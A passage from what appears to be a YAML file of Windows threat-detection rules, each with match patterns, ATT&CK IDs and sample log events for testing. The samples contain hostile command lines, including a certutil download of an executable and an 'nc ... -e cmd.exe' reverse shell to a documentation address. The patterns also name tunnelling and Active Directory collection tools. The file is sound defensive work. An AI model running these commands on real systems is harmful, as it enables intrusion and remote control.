      event.action in (process_started, script_run, command_called) and process.command_line like ("*/domain_trusts*", "*-domain_trusts*",
      "*/trusted_domains*", "*-trusted_domains*", "*/all_trusts*", "*-all_trusts*", "*Get-ADTrust *", "*Get-ADTrust)*", "*Get-ADForest *",
      "*Get-ADForest)*", "*Get-ADForest", "*trustedDomain)*", "*=trustedDomain*", "*GetAllTrustRelationships*", "*::GetCurrentForest(*",
      "*netdom* query *trust*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\nltest.exe", "CommandLine":"nltest /domain_trusts"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\nltest.exe", "CommandLine":"nltest /sc_query:corp"}
        alarms: []

  - id: win-shares-listed
    version: 1
    title: Shares or computers of the network listed
    description: >-
      Intruders look for data and for the next computer. Ask the user, and check which hosts the account contacted afterward.
    severity: low
    attack: [T1135, T1018]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* view*", "* share") or process.command_line
      like ("*wmic* share get*", "*wmic* share list*", "*Get-SmbShare", "*Get-SmbShare |*", "*(Get-SmbShare)*", "*Win32_Share*",
      "*dsquery* computer*", "*dsquery* server*", "*dsquery* subnet*", "*Get-ADComputer*-Filter \\**", "*dnscmd*/enumzones*",
      "*dnscmd*/enumrecords*", "*dnscmd*/zoneprint*", "*dnscmd*/zoneexport*", "*Get-DnsServerZone"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net view \\\\fs-1 /all"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net use Z: \\\\fs-1\\data"}
        alarms: []

  - id: win-policies-listed
    version: 1
    title: Password, audit or group policies read
    description: >-
      The policies tell an intruder how many guesses are safe and what is logged. Ask the user, and watch for failed logons of many
      accounts.
    severity: low
    attack: [T1201, T1615]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* accounts", "* accounts */do*") or
      (process.executable like "*\\gpresult.exe" or labels.original_file_name like "gpresult.exe") and process.command_line like ("* /z*",
      "* -z*", "* /v*", "* -v*") or process.command_line like ("*auditpol* /get*", "*auditpol* -get*", "*auditpol* /list*",
      "*auditpol* -list*", "*auditpol* /backup*", "*auditpol* -backup*", "*Get-ADDefaultDomainPasswordPolicy *",
      "*Get-ADDefaultDomainPasswordPolicy)*", "*Get-ADDefaultDomainPasswordPolicy", "*Get-ADFineGrainedPasswordPolicy *",
      "*Get-ADFineGrainedPasswordPolicy)*", "*Get-GPO -All*", "*Get-GPOReport *", "*Get-GPOReport)*", "*secedit*/export*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net accounts /domain"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\gpupdate.exe", "CommandLine":"gpupdate /force"}
        alarms: []

  - id: win-defenses-listed
    version: 1
    title: Security software or firewall settings listed
    description: >-
      Intruders check which defenses they have to avoid. Look at the parent process, and add an exception for inventory scripts.
    severity: low
    attack: [T1518.001, T1016]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*SecurityCenter2*AntiVirusProduct*",
      "*SecurityCenter2*FirewallProduct*", "*SecurityCenter2*AntiSpywareProduct*", "*firewall show *", "*Get-NetFirewallRule",
      "*Get-AppLockerPolicy -Effective*") or (process.executable like ("*\\findstr.exe", "*\\find.exe") or labels.original_file_name like
      ("findstr.exe", "find.exe")) and process.command_line like ("*sysmon*", "*defender*", "*msmpeng*", "*virus*", "*385201*") or
      (process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe") and process.command_line like
      "* query *Defender\\Exclusions*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe",
            "CommandLine":"wmic /namespace:\\\\root\\SecurityCenter2 path AntiVirusProduct"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic os get caption"}
        alarms: []

  - id: win-directory-collected
    version: 1
    title: Active Directory mapped with a collection tool
    description: >-
      The tool collects accounts, sessions and permissions to find a path to domain administrator. Unless this is an audit, isolate the
      computer and reset the account.
    severity: high
    attack: [T1087.002, T1069.002, T1482]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\sharphound.exe", "*\\adfind.exe",
      "*\\azurehound.exe", "*\\adrecon.exe", "*\\sharpview.exe") or labels.original_file_name like ("sharphound.exe", "adfind.exe",
      "azurehound.exe", "adrecon.exe", "sharpview.exe")) or event.action == process_started and process.command_line like
      ("*-CollectionMethod*", "* -sc trustdmp*", "* -sc dclist*", "* -sc adinfo*", "* -sc computers_pwdnotreqd*",
      "* -f *objectcategory=*") or process.command_line like ("*Invoke-BloodHound*", "*ADExplorer*-snapshot*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\a.exe", "CommandLine":"a.exe --CollectionMethods All"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\dsa.msc", "CommandLine":"dsa.msc"}
        alarms: []

  - id: win-network-scanned
    version: 1
    title: Network scanned from a Windows computer
    description: >-
      A scanner or a loop of pings looked for hosts and open ports. Confirm it with the user, and check the connections that followed.
    severity: medium
    attack: [T1046, T1018]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\nmap.exe", "*\\masscan.exe",
      "*\\netscan.exe", "*\\advanced_ip_scanner.exe", "*\\advanced_port_scanner.exe", "*\\nbtscan.exe", "*\\fscan.exe",
      "*\\kportscan*.exe") or labels.original_file_name like ("nmap.exe", "masscan.exe", "netscan.exe", "advanced_ip_scanner.exe",
      "advanced_port_scanner.exe", "nbtscan.exe", "fscan.exe", "kportscan*.exe")) or process.command_line like ("*for /l *ping *",
      "*Invoke-Portscan*", "*1..254*Test-Connection*", "*1..254*Test-NetConnection*", "*1..254*TcpClient*", "*1..254*ping *",
      "*1..255*Test-Connection*", "*1..255*Test-NetConnection*", "*1..255*TcpClient*", "*1..255*ping *", "*1..1024*Test-Connection*",
      "*1..1024*Test-NetConnection*", "*1..1024*TcpClient*", "*1..1024*ping *", "*1..65535*Test-Connection*",
      "*1..65535*Test-NetConnection*", "*1..65535*TcpClient*", "*1..65535*ping *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c for /l %i in (1,1,254) do ping 192.0.2.%i"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\ping.exe", "CommandLine":"ping 192.0.2.1"}
        alarms: []

  # Lateral movement

  - id: win-remote-command-sent
    version: 1
    title: Command sent to another computer
    description: >-
      A built-in tool or PsExec ran a command, or handled a service, task or registry key, on another computer. Check whether this account
      administers the target from here.
    severity: medium
    attack: [T1021.002, T1021.006, T1047]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\wmic.exe" or
      labels.original_file_name like "wmic.exe") and process.command_line like "*/node:*" or (process.executable like "*\\winrs.exe" or
      labels.original_file_name like "winrs.exe") and process.command_line like ("* /r*", "* -r*") or (process.executable like "*\\sc.exe"
      or labels.original_file_name like "sc.exe") and process.command_line like ("*\\\\\\\\* create *", "*\\\\\\\\* config *",
      "*\\\\\\\\* start *", "*\\\\\\\\* stop *", "*\\\\\\\\* query *") or (process.executable like "*\\schtasks.exe" or
      labels.original_file_name like "schtasks.exe") and process.command_line like ("* /s *", "* -s *") and process.command_line like
      ("* /create*", "* -create*", "* /run*", "* -run*", "* /change*", "* -change*") or (process.executable like "*\\at.exe" or
      labels.original_file_name like "at.exe") and process.command_line like "* \\\\\\\\*" or (process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add \\\\\\\\*", "* add \"\\\\\\\\*") or
      process.command_line like ("*psexec* \\\\\\\\*", "*paexec* \\\\\\\\*", "* \\\\\\\\* -accepteula*",
      "*Invoke-WmiMethod* -ComputerName *", "*Invoke-CimMethod* -ComputerName *", "*winrm* invoke *-r*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic /node:fs-1 process call create notepad"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic os get caption"}
        alarms: []

  - id: win-remote-service-runs
    version: 1
    title: Command received through PsExec or a similar service
    description: >-
      Someone with administrator rights copied a service to this computer and ran a command through it. Find the network logon just
      before, and its source.
    severity: medium
    attack: [T1569.002, T1021.002, T1570]
    where: >-
      event.action == process_started and (process.executable like ("*\\psexesvc.exe", "*\\paexec-*.exe", "*\\remcomsvc.exe",
      "*\\winexesvc.exe", "*\\csexecsvc.exe") or process.parent.executable like ("*\\psexesvc.exe", "*\\paexec-*.exe", "*\\remcomsvc.exe",
      "*\\winexesvc.exe", "*\\csexecsvc.exe") or labels.original_file_name like "psexesvc.exe" or process.parent.executable like
      "*\\services.exe" and process.executable like ("\\\\\\\\*", "*\\ADMIN$\\\\*", "*:\\Windows\\\\????????.exe") and not
      process.executable like ("*\\Windows\\\\*\\\\*.exe", "*\\sysmon64.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\PSEXESVC.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\svchost.exe", "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: []

  - id: win-output-sent-to-share
    version: 1
    title: Shell wrote its output to an administrative share
    description: >-
      Remote execution tools collect the output of their commands this way. Find the network logon just before, isolate its source, and
      reset the account.
    severity: high
    attack: [T1021.002, T1047, T1569.002]
    where: >-
      event.action == process_started and (process.executable like "*\\cmd.exe" or labels.original_file_name like "cmd.exe") and
      (process.command_line like ("*>*\\\\\\\\127.0.0.1\\\\*$\\\\*", "*>*\\\\\\\\localhost\\\\*$\\\\*",
      "*>*\\\\\\\\%COMPUTERNAME%\\\\*$\\\\*") or process.command_line like ("* /Q /c * 1> *\\Temp\\\\* 2>&1*",
      "* /C * > *\\Temp\\\\????????.tmp 2>&1*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /Q /c hostname 1> \\\\127.0.0.1\\ADMIN$\\a 2>&1"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname > \\\\fs-1\\logs\\a.txt"}
        alarms: []

  - id: win-remote-shell-received
    version: 1
    title: Command received through WinRM
    description: >-
      A remote PowerShell or WinRS session started a program on this computer. Check the source of the logon, and add an exception for
      your management hosts.
    severity: medium
    attack: [T1021.006, T1059]
    where: >-
      event.action == process_started and (process.parent.executable like ("*\\wsmprovhost.exe", "*\\winrshost.exe") and not
      process.executable like ("*\\conhost.exe", "*\\csc.exe", "*\\werfault.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe", "ParentProcessName":"C:\\Windows\\System32\\wsmprovhost.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\conhost.exe", "ParentProcessName":"C:\\Windows\\System32\\winrshost.exe"}
        alarms: []

  - id: win-dcom-execution
    version: 1
    title: Command run through DCOM
    description: >-
      An automation object such as that of the management console was used to start a program, usually from another computer. Find the
      network logon just before, and its source.
    severity: medium
    attack: [T1021.003]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.parent.executable like "*\\mmc.exe" and
      process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe",
      "*\\regsvr32.exe") and (labels.parent_command_line like "*-Embedding*" or not exists labels.parent_command_line) or
      (process.executable like "*\\mshta.exe" or labels.original_file_name like "mshta.exe") and process.command_line like "*-Embedding*"
      or process.command_line like ("*MMC20.Application*", "*.ExecuteShellCommand(*",
      "*9BA05972-F6A8-11CF-A442-00A0C90A8F39*ShellExecute*", "*C08AFD90-F2A1-11D1-8455-00A0C91F3880*ShellExecute*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname", "ParentCommandLine":"mmc.exe -Embedding",
            "ParentImage":"C:\\Windows\\System32\\mmc.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd", "ParentCommandLine":"mmc.exe dsa.msc",
            "ParentImage":"C:\\Windows\\System32\\mmc.exe"}
        alarms: []

  - id: win-admin-share-used
    version: 1
    title: Administrative share mounted or written to
    description: >-
      Intruders copy their tools to other computers through C$ and ADMIN$. Check the target and the files.
    severity: medium
    attack: [T1021.002, T1570]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*\\\\\\\\*\\admin$*",
      "*\\\\\\\\*\\c$*", "*\\\\\\\\*\\d$*", "*\\\\\\\\*\\ipc$*") and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like "* use *" and not process.command_line like
      "* /d*" or (process.executable like ("*\\xcopy.exe", "*\\robocopy.exe") or labels.original_file_name like ("xcopy.exe",
      "robocopy.exe")) or process.command_line like ("*copy *", "*move *", "*Copy-Item*", "*New-SmbMapping*", "*New-PSDrive*",
      "*net use *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net use \\\\fs-1\\C$ /user:bob"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net use Z: \\\\fs-1\\data"}
        alarms: []

  - id: win-share-created
    version: 1
    title: Share created from the command line
    description: >-
      A new share can expose a disk or collect files from other computers. Check its path and who may use it.
    severity: low
    attack: [T1021.002, T1074]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like "* share *=*" or process.command_line like
      ("*New-SmbShare -*", "*(New-SmbShare)*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net share a=C:\\ /grant:Everyone,full"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net share a /delete"}
        alarms: []

  - id: win-remote-access-enabled
    version: 1
    title: Remote Desktop, WinRM or SSH enabled from the command line
    description: >-
      The computer now accepts remote sessions, or accepts them with less protection. Confirm the change, and review the logons that
      follow.
    severity: medium
    attack: [T1021.001, T1021.006, T1112]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*fDenyTSConnections* 0*", "*\\RDP-Tcp*PortNumber*", "*\\RDP-Tcp*UserAuthentication*", "*\\RDP-Tcp*SecurityLayer*",
      "*fSingleSessionPerUser*", "*\\Terminal Services*Shadow*") or process.command_line like ("*SetAllowTSConnections*",
      "*Enable-PSRemoting *", "*Enable-PSRemoting)*", "*Enable-PSRemoting", "*winrm* quickconfig*", "*winrm* qc*",
      "*Add-WindowsCapability*OpenSSH.Server*", "*Start-Service* sshd*", "*Set-Service* sshd*", "*group=\"remote desktop\"*enable=yes*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add \"HKLM\\SYSTEM\\CurrentControlSet\\Control\\Terminal Server\" /v fDenyTSConnections /d 0"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add \"HKLM\\SYSTEM\\CurrentControlSet\\Control\\Terminal Server\" /v fDenyTSConnections /d 1"}
        alarms: []

  - id: win-session-hijacked
    version: 1
    title: Remote Desktop session taken over
    description: >-
      SYSTEM can attach to the session of another user without a password, or watch it unnoticed. Find out whose session it was, and what
      was done in it.
    severity: high
    attack: [T1563.002]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*tscon* /dest:*",
      "*/shadow:*/noConsentPrompt*") or (process.executable like "*\\tscon.exe" or labels.original_file_name like "tscon.exe") and
      user.name like ("*SYSTEM", "*$"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\tscon.exe", "CommandLine":"tscon 2 /dest:rdp-tcp#1"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mstsc.exe", "CommandLine":"mstsc /v:fs-1"}
        alarms: []

  - id: win-program-from-remote-disk
    version: 1
    title: Program started from a remote client or an administrative share
    description: >-
      The program lies on the disk of a Remote Desktop client, an administrative share or a WebDAV server, so it leaves no copy here.
      Identify the other computer.
    severity: medium
    attack: [T1570, T1021.001]
    where: >-
      event.action == process_started and process.executable like ("*\\tsclient\\\\*", "\\\\\\\\*\\c$\\\\*", "\\\\\\\\*\\admin$\\\\*",
      "*\\Device\\Mup\\\\*$\\\\*", "*\\DavWWWRoot\\\\*", "*@SSL\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"\\\\tsclient\\C\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"\\\\fs-1\\apps\\a.exe"}
        alarms: []

  # Collection, command and control, and exfiltration

  - id: win-data-archived
    version: 1
    title: Files packed with a password or into a staging folder
    description: >-
      Intruders pack data before they take it out. Check what the archive contains and where it went.
    severity: medium
    attack: [T1560.001, T1074.001]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\rar.exe", "*\\winrar.exe",
      "*\\7z.exe", "*\\7za.exe", "*\\7zr.exe") or labels.original_file_name like ("rar.exe", "winrar.exe", "7z.exe", "7za.exe",
      "7zr.exe")) and process.command_line like "* a *" and process.command_line like ("* -hp*", "* -p*", "*\\Users\\Public\\\\*",
      "*\\Windows\\Temp\\\\*", "*.dmp*") or process.command_line like ("*Compress-Archive*\\Users\\Public\\\\*",
      "*Compress-Archive*\\Windows\\Temp\\\\*", "*Compress-Archive*$env:temp*", "*Compress-Archive*.dmp*", "*Compress-Archive*.dit*",
      "*makecab*\\Users\\Public\\\\*", "*makecab*\\Windows\\Temp\\\\*", "*makecab*$env:temp*", "*makecab*.dmp*", "*makecab*.dit*",
      "*tar -c*\\Users\\Public\\\\*", "*tar -c*\\Windows\\Temp\\\\*", "*tar -c*$env:temp*", "*tar -c*.dmp*", "*tar -c*.dit*") and not
      process.command_line like "*\\Logs\\CBS\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\7z.exe", "CommandLine":"7z a -pexample a.7z D:\\Data"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\7z.exe", "CommandLine":"7z x a.7z"}
        alarms: []

  - id: win-screen-recorded
    version: 1
    title: Screen, clipboard or microphone captured
    description: >-
      A script or the steps recorder captured what the user sees, copies or says. Ask the user, and find the output.
    severity: medium
    attack: [T1113, T1115, T1123]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\psr.exe" or
      labels.original_file_name like "psr.exe") and process.command_line like "*/start*" or (process.executable like
      "*\\soundrecorder.exe" or labels.original_file_name like "soundrecorder.exe") and process.command_line like "*/file*" or
      process.command_line like ("*.CopyFromScreen(*", "*Get-Clipboard *", "*Get-Clipboard)*", "*Get-Clipboard", "*Clipboard]::GetText*",
      "*Get-TimedScreenshot*", "*Get-MicrophoneAudio*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\psr.exe", "CommandLine":"psr /start /gui 0 /output C:\\a.zip"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\psr.exe", "CommandLine":"psr"}
        alarms: []

  - id: win-tool-downloads-file
    version: 1
    title: File downloaded with a system tool
    description: >-
      A tool of Windows that is not meant for it fetched a file, or curl saved a program. Check the address, and whether the file ran.
    severity: medium
    attack: [T1105]
    where: >-
      event.action == process_started and ((process.executable like "*\\certutil.exe" or labels.original_file_name like "certutil.exe")
      and process.command_line like ("*urlcache*", "*verifyctl*") and process.command_line like ("*http*", "*ftp:*", "* /f *", "* -f *")
      or process.command_line like ("*MpCmdRun*-DownloadFile*", "*certoc*-GetCACAPS*") or (process.executable like ("*\\esentutl.exe",
      "*\\expand.exe", "*\\extrac32.exe", "*\\replace.exe", "*\\print.exe") or labels.original_file_name like ("esentutl.exe",
      "expand.exe", "extrac32.exe", "replace.exe", "print.exe")) and process.command_line like ("* \\\\\\\\*.exe*", "* \\\\\\\\*.dll*") or
      (process.executable like "*\\finger.exe" or labels.original_file_name like "finger.exe") and process.command_line like "*@*" or
      (process.executable like ("*\\curl.exe", "*\\wget.exe") or labels.original_file_name like ("curl.exe", "wget.exe")) and
      process.command_line like ("*http*.exe *", "*http*.exe\"*", "*http*.dll *", "*http*.dll\"*", "*http*.ps1 *", "*http*.ps1\"*",
      "*http*.bat *", "*http*.bat\"*", "*http*.vbs *", "*http*.vbs\"*", "*http*.hta *", "*http*.hta\"*", "*http*.exe", "*http*.dll",
      "*http*.ps1", "*http*.bat", "*http*.vbs", "*http*.hta", "*\\Users\\Public\\\\*") or (process.executable like ("*\\certreq.exe",
      "*\\imewdbld.exe", "*\\msedge_proxy.exe", "*\\configsecuritypolicy.exe", "*\\presentationhost.exe") or labels.original_file_name
      like ("certreq.exe", "imewdbld.exe", "msedge_proxy.exe", "configsecuritypolicy.exe", "presentationhost.exe")) and
      process.command_line like "* http*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -urlcache -f http://203.0.113.9/a a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -urlcache * delete"}
        alarms: []

  - id: win-port-forwarded
    version: 1
    title: Port proxy or tunnel set up
    description: >-
      The computer now relays connections, which takes Remote Desktop and other services past firewalls. Remove the relay, and identify
      both ends.
    severity: medium
    attack: [T1090.001, T1572, T1021]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*portproxy*" and process.command_line
      like ("* add *", "* set *") or (process.executable like "*\\netsh.exe" or labels.original_file_name like "netsh.exe") and
      process.command_line like "* connectp*" or process.command_line like ("*\\PortProxy\\v4tov4*", "* R:socks*",
      "*tunnel*--accept-server-license-terms*") or (process.executable like ("*\\plink.exe", "*\\ssh.exe", "*\\putty.exe") or
      labels.original_file_name like ("plink.exe", "ssh.exe", "putty.exe")) and (process.command_line contains " -R " or
      process.command_line like ("*:3389*", "*:445 *", "*:5985*")) or (process.executable like ("*\\ngrok.exe", "*\\chisel.exe",
      "*\\frpc.exe", "*\\ligolo*.exe", "*\\gost.exe", "*\\iox.exe", "*\\revsocks.exe") or labels.original_file_name like ("ngrok.exe",
      "chisel.exe", "frpc.exe", "ligolo*.exe", "gost.exe", "iox.exe", "revsocks.exe")) or (process.executable like "*\\cloudflared.exe" or
      labels.original_file_name like "cloudflared.exe") and process.command_line like "* tunnel *" or (process.executable like
      "*\\tor.exe" or labels.original_file_name like "tor.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe",
            "CommandLine":"netsh interface portproxy add v4tov4 listenport=8443 connectport=3389"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh interface portproxy show all"}
        alarms: []

  - id: win-shell-bound-to-network
    version: 1
    title: Shell connected to a network socket or a pipe
    description: >-
      Whoever is at the other end controls this computer. Isolate it, and block the address.
    severity: high
    attack: [T1059, T1095]
    where: >-
      event.action in (process_started, script_run, command_called) and (event.action == process_started and process.command_line like
      ("* -e cmd*", "* -e powershell*", "* --exec cmd*", "* --exec powershell*", "* exec:cmd*", "* exec:powershell*") or
      process.command_line like ("*Sockets.TcpClient*GetStream*", "*Sockets.TcpListener*GetStream*", "*Pipes.NamedPipeServerStream*",
      "*Pipes.NamedPipeClientStream*") and process.command_line like ("*iex *", "*iex(*", "*Invoke-Expression*",
      "*RedirectStandardInput*") or process.command_line like ("*Invoke-PowerShellTcp*", "*powercat -*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\nc.exe", "CommandLine":"nc 203.0.113.9 4444 -e cmd.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
